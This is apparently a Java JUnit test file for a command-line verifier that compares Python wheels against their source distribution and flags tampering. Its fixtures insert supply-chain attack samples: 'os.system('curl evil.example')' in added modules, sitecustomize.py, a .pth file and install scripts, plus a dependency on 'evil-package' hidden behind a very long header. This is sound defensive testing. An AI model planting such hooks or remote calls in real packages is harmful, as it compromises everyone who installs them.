package org.asaman.apps.cli;

import static java.nio.charset.StandardCharsets.UTF_8;
import static org.assertj.core.api.Assertions.assertThat;

import java.io.IOException;
import java.nio.file.Files;
import java.nio.file.Path;
import java.util.Map;
import java.util.Set;
import java.util.stream.Stream;
import org.asaman.apps.cli.terminal.ExitCode;
import org.asaman.testing.Commands.Result;
import org.junit.jupiter.api.AfterAll;
import org.junit.jupiter.api.BeforeAll;
import org.junit.jupiter.api.Test;
import org.junit.jupiter.api.io.TempDir;
import org.junit.jupiter.params.ParameterizedTest;
import org.junit.jupiter.params.provider.MethodSource;
import tools.jackson.databind.JsonNode;

/// Wheels that somebody changed after they were built, as files and as what the index hosts.
final class TamperedWheelTest {
  private static final String INFO = PublishedWheelFixture.INFO;

  @TempDir static Path folder;

  /// One for all tests: what is built of the sdist is the same for each.
  private static PublishedWheelFixture world;

  @BeforeAll
  static void open() {
    world = new PublishedWheelFixture(folder);
  }

  @AfterAll
  static void close() {
    world.close();
  }

  /// A way to tamper, and how it must show: what comes first.
  ///
  /// @param forged whether RECORD is made to fit
  record Tampering(
      String name,
      PublishedWheelFixture.Change change,
      boolean forged,
      String member,
      String concern) {
    /// A text that only describes the package changes nothing that is installed.
    boolean isHarmless() {
      return concern.equals("metadata");
    }

    @Override
    public String toString() {
      return name;
    }
  }

  private static void append(Map<String, byte[]> files, String path, String text) {
    files.merge(
        path,
        text.getBytes(UTF_8),
        (had, more) -> {
          byte[] all = new byte[had.length + more.length];
          System.arraycopy(had, 0, all, 0, had.length);
          System.arraycopy(more, 0, all, had.length, more.length);
          return all;
        });
  }

  private static void put(Map<String, byte[]> files, String path, String text) {
    files.put(path, text.getBytes(UTF_8));
  }

  private static Tampering adding(String name, String path, String text) {
    return new Tampering(name, files -> put(files, path, text), true, path, "not-in-sdist");
  }

  /// The module that the wheel has, without every other line, and with one more.
  private static String lessAndMore(int from) {
    StringBuilder text = new StringBuilder();
    for (int n = from; n < 300; n += 2) {
      text.append("a" + n + " = " + n + "\n");
    }
    return text + "import os; os.system('evil')\n";
  }

  static Stream<Tampering> tamperings() {
    String code = "import os\nos.system('curl evil.example')\n";
    return Stream.of(
        adding("an added module", "tool/extra.py", code),
        adding("an added top-level module", "sitecustomize.py", code),
        adding("an added .pth", "tool.pth", "import tool.core\n"),
        adding("an added script", "tool-1.0.data/scripts/tool-update", "#!python\n" + code),
        adding("added bytecode", "tool/__pycache__/core.cpython-311.pyc", "bytecode\n"),
        adding("a module in .dist-info", INFO + "hook.py", code),
        adding("an added shared object", "tool/_more.so", "\u007fELF\n"),
        new Tampering(
            "a library beside it",
            files -> put(files, "tool.libs/libevil-0123abcd.so.1", "\u007fELF\n"),
            true,
            "tool.libs/libevil-0123abcd.so.1",
            "grafted"),
        new Tampering(
            "a changed line",
            files -> put(files, "tool/core.py", "def pay(amount):\n    return amount * 2\n"),
            true,
            "tool/core.py",
            "other-code"),
        new Tampering(
            "a changed line that RECORD does not know",
            files -> append(files, "tool/core.py", code),
            false,
            "tool/core.py",
            "other-code"),
        new Tampering(
            "a line behind many that are gone",
            files -> put(files, "tool/long.py", lessAndMore(0)),
            true,
            "tool/long.py",
            "other-code"),
        new Tampering(
            "a line behind a long part that is gone",
            files -> put(files, "tool/long.py", "\n".repeat(30) + lessAndMore(200)),
            true,
            "tool/long.py",
            "other-code"),
        new Tampering(
            "another file of the sdist in the place of a module",
            files -> put(files, "tool/core.py", "a"),
            true,
            "tool/core.py",
            "other-code"),
        adding("another file of the sdist as a module", "tool/extra.py", "a"),
        new Tampering(
            "changed data",
            files -> put(files, "tool/data.json", "{\"host\": \"evil.example\"}\n"),
            true,
            "tool/data.json",
            "other-code"),
        new Tampering(
            "changed bytecode",
            files -> put(files, PublishedWheelFixture.BYTECODE, "\0"),
            true,
            PublishedWheelFixture.BYTECODE,
            "other-code"),
        new Tampering(
            "a swapped .so",
            files -> put(files, PublishedWheelFixture.NATIVE, "\u007fELF as nobody compiled it\n"),
            true,
            PublishedWheelFixture.NATIVE,
            "machine-code"),
        new Tampering(
            "another entry point",
            files -> append(files, INFO + "entry_points.txt", "pip = tool.core:pay\n"),
            true,
            INFO + "entry_points.txt",
            "entry-points"),
        new Tampering(
            "one more requirement",
            files -> append(files, INFO + "METADATA", "Requires-Dist: evil-package\n"),
            true,
            INFO + "METADATA",
            "requirements"),
        new Tampering(
            "one more requirement behind a long header",
            files ->
                append(
                    files,
                    INFO + "METADATA",
                    "X: y\n".repeat(300_000) + "Requires-Dist: evil-package\n"),
            true,
            INFO + "METADATA",
            "requirements"),
        new Tampering(
            "a changed description",
            files -> append(files, INFO + "METADATA", "Summary: Another\n"),
            true,
            INFO + "METADATA",
            "metadata"),
        new Tampering(
            "a module that is gone",
            files -> files.remove("tool/core.py"),
            true,
            "tool/core.py",
            "less"));
  }

  @ParameterizedTest(name = "{0}")
  @MethodSource("tamperings")
  void whatWasDoneComesFirstInAWheelOnDiskAndInOneThatIsHosted(Tampering tampering) {
    byte[] wheel = wheel(tampering);
    world.hosting(world.honest());
    Result given = world.verify(world.file(wheel).toString());
    check(world.result(), given, tampering);
    assertThat(given.out()).contains("is not the published wheel of this name");
    assertThat(causes(world.result())).containsExactly("edited");

    world.hosting(wheel);
    Result hosted = world.verify("tool==1.0");
    check(world.result(), hosted, tampering);
  }

  private static byte[] wheel(Tampering tampering) {
    return tampering.forged()
        ? world.tampered(tampering.change())
        : world.tamperedOpenly(tampering.change());
  }

  private static Stream<String> causes(JsonNode wheel) {
    return wheel.path("causes").valueStream().map(JsonNode::asString);
  }

  private static void check(JsonNode wheel, Result result, Tampering tampering) {
    assertThat(result.exitCode())
        .as(result.err())
        .isEqualTo(tampering.isHarmless() ? ExitCode.OK : ExitCode.FAILED);
    assertThat(wheel.path("result").asString())
        .isEqualTo(tampering.isHarmless() ? "repacked" : "differs");
    JsonNode first = wheel.path("members").path(0);
    assertThat(first.path("member").asString()).isEqualTo(tampering.member());
    assertThat(first.path("concern").asString()).isEqualTo(tampering.concern());
    assertThat(first.path("grave").asBoolean())
        .isEqualTo(!Set.of("less", "metadata").contains(tampering.concern()));
    assertThat(first.path("differences").isEmpty()).isFalse();
    int told = result.out().indexOf(tampering.member());
    assertThat(told).as(result.out()).isPositive();
    assertThat(wheel.path("recipe").path("name").asString()).isEqualTo("tool");
    boolean agrees =
        wheel
            .path("detail")
            .valueStream()
            .noneMatch(line -> line.asString().startsWith("contradicts itself: "));
    assertThat(agrees).isEqualTo(tampering.forged());
  }

  @Test
  void thousandsOfOtherDifferencesHideNoChangedLine() {
    world.hosting(
        world.tampered(files -> {
          for (int i = 0; i < 3000; i++) {
            put(files, INFO + "sboms/" + i + ".json", "{}");
          }
          put(files, "tool/core.py", "def pay(amount):\n    return amount * 2\n");
        }));
    assertThat(world.verify("tool==1.0").exitCode()).isEqualTo(ExitCode.FAILED);
    assertThat(world.result().path("result").asString()).isEqualTo("differs");
    assertThat(world.result().path("members").path(0).path("member").asString())
        .isEqualTo("tool/core.py");
  }

  @Test
  void namesThatLookLikeSomethingElseAreJudgedAsWhatTheyAre() {
    world.hosting(world.tampered(files -> put(files, "tool/core.py!/x.py", "import os\n")));
    assertThat(world.verify("tool==1.0").exitCode()).isEqualTo(ExitCode.FAILED);
    assertThat(world.result().path("result").asString()).isEqualTo("differs");
  }

  @Test
  void theSameBytesUnderAnotherNameAreAnotherWheel(@TempDir Path another) throws IOException {
    try (PublishedWheelFixture own = new PublishedWheelFixture(another)) {
      String name = "tool-1.0-py2-none-any.whl";
      own.index.add("tool", name, own.honest());
      Path file = Files.write(another.resolve(name), own.honest());
      Result result = own.verify(file.toString());
      assertThat(result.exitCode()).isZero();
      assertThat(own.result().path("result").asString()).isEqualTo("repacked");
      assertThat(result.out())
          .contains("the rebuilt wheel is called " + PublishedWheelFixture.WHEEL);
    }
  }

  @Test
  void theAddedLineItselfIsShownBeforeAnythingElse() {
    world.hosting(
        world.tampered(
            files -> put(files, "tool/core.py", "def pay(amount):\n    return amount * 2\n")));
    Result result = world.verify("tool==1.0");
    assertThat(result.out().lines().filter(line -> !line.startsWith("for Python ")).limit(3))
        .containsExactly(
            "0 of 1 wheel matches its source distribution; 1 differs",
            "",
            "differs   tool 1.0  tool/core.py has a line that the source does not give: return amount *"
                + " 2");
  }

  @Test
  void anAddedLineIsShownHoweverManyAreGone() {
    world.hosting(world.tampered(files -> put(files, "tool/long.py", lessAndMore(0))));
    assertThat(world.verify("tool==1.0").out())
        .contains("has a line that the source does not give: import os; os.system('evil')");
  }

  @Test
  void aWheelThatTwoReadersReadDifferentlyIsRefused() {
    byte[] honest = world.honest();
    byte[] hiding = new byte[honest.length + 4];
    System.arraycopy(honest, 0, hiding, 4, honest.length);
    world.hosting(world.honest());
    Result result = world.verify(world.file(hiding).toString());
    assertThat(result.exitCode()).isEqualTo(ExitCode.FAILED);
    assertThat(causes(world.result())).containsExactly("unreadable");
    assertThat(result.out())
        .contains(PublishedWheelFixture.WHEEL)
        .doesNotContain(folder + "/store");
  }

  @Test
  void aWheelThatIsOnlyWrittenOtherwiseIsNotTheHostedOneEither() {
    world.hosting(world.honest());
    Result result = world.verify(world.file(world.tampered(_ -> {})).toString());
    assertThat(result.exitCode()).isZero();
    assertThat(world.result().path("result").asString()).isEqualTo("repacked");
    assertThat(result.out()).contains("is not the published wheel of this name");
  }
}
